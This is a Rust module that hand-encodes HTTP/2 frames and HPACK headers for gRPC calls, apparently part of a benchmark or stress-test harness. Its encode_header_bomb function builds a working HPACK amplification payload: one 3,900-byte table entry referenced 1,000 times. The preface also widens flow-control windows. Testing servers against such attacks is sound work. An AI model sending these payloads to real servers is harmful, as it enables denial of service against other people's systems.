//! Encodes raw HTTP/2 frames and HPACK header blocks for the attacks.

// Frame types.
pub(super) const DATA: u8 = 0;
pub(super) const HEADERS: u8 = 1;
pub(super) const RST_STREAM: u8 = 3;
pub(super) const SETTINGS: u8 = 4;
pub(super) const PING: u8 = 6;
const WINDOW_UPDATE: u8 = 8;
pub(super) const CONTINUATION: u8 = 9;

// Frame flags.
pub(super) const END_HEADERS: u8 = 4;
pub(super) const END_STREAM: u8 = 1;

// Indexes of header names in the HPACK static table.
const AUTHORITY_INDEX: u8 = 1;
const PATH_INDEX: u8 = 4;

/// Encodes the connection preface with an initial stream window of `window_bytes`. Unless that is
/// 0, the connection window is also raised to nearly its maximum.
pub(super) fn encode_preface(window_bytes: u32) -> Vec<u8> {
    // Setting 4 is SETTINGS_INITIAL_WINDOW_SIZE.
    let mut settings = vec![0, 4];
    settings.extend(window_bytes.to_be_bytes());

    let mut bytes = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n".to_vec();
    bytes.extend(encode_frame(SETTINGS, 0, 0, &settings));
    if window_bytes > 0 {
        bytes.extend(encode_frame(WINDOW_UPDATE, 0, 0, &0x7ff0_0000_u32.to_be_bytes()));
    }
    bytes
}

pub(super) fn encode_frame(frame_type: u8, flags: u8, stream_id: u32, payload: &[u8]) -> Vec<u8> {
    let [_, len_high, len_middle, len_low] =
        u32::try_from(payload.len()).unwrap_or(0).to_be_bytes();
    let mut bytes = vec![len_high, len_middle, len_low, frame_type, flags];
    bytes.extend(stream_id.to_be_bytes());
    bytes.extend(payload);
    bytes
}

/// Encodes the headers of a gRPC call as literals without indexing.
pub(super) fn encode_headers(path: &str) -> Vec<u8> {
    // The static table entries `:method: POST` and `:scheme: http`.
    let mut block = vec![0x83, 0x86];
    push_literal_header(&mut block, PATH_INDEX, path);
    push_literal_header(&mut block, AUTHORITY_INDEX, "bench");

    // `content-type` has the static table index 31, which HPACK encodes in two bytes as 15 + 16.
    block.extend([0x0f, 16]);
    push_string(&mut block, "application/grpc");

    block.push(0);
    push_string(&mut block, "te");
    push_string(&mut block, "trailers");
    block
}

fn push_literal_header(block: &mut Vec<u8>, name_index: u8, value: &str) {
    block.push(name_index);
    push_string(block, value);
}

/// Encodes a string of fewer than 127 bytes.
fn push_string(block: &mut Vec<u8>, text: &str) {
    block.push(text.len() as u8);
    block.extend(text.as_bytes());
}

/// Encodes headers that refer 1,000 times to one long entry of the dynamic table. The first call of
/// a connection adds this entry.
pub(super) fn encode_header_bomb(path: &str, is_first_call: bool) -> Vec<u8> {
    let mut block = encode_headers(path);
    if is_first_call {
        block.push(0x40);
        push_string(&mut block, "x");
        // HPACK encodes the length 3,900 as the prefix 127, followed by the remainder in two bytes.
        let remaining_len = 3_900 - 127;
        block.extend([0x7f, (remaining_len & 0x7f) as u8 | 0x80, (remaining_len >> 7) as u8]);
        block.extend(std::iter::repeat_n(b'v', 3_900));
    }

    // Index of the newest entry in the dynamic table.
    block.extend(std::iter::repeat_n(0x80 | 62, 1_000));
    block
}
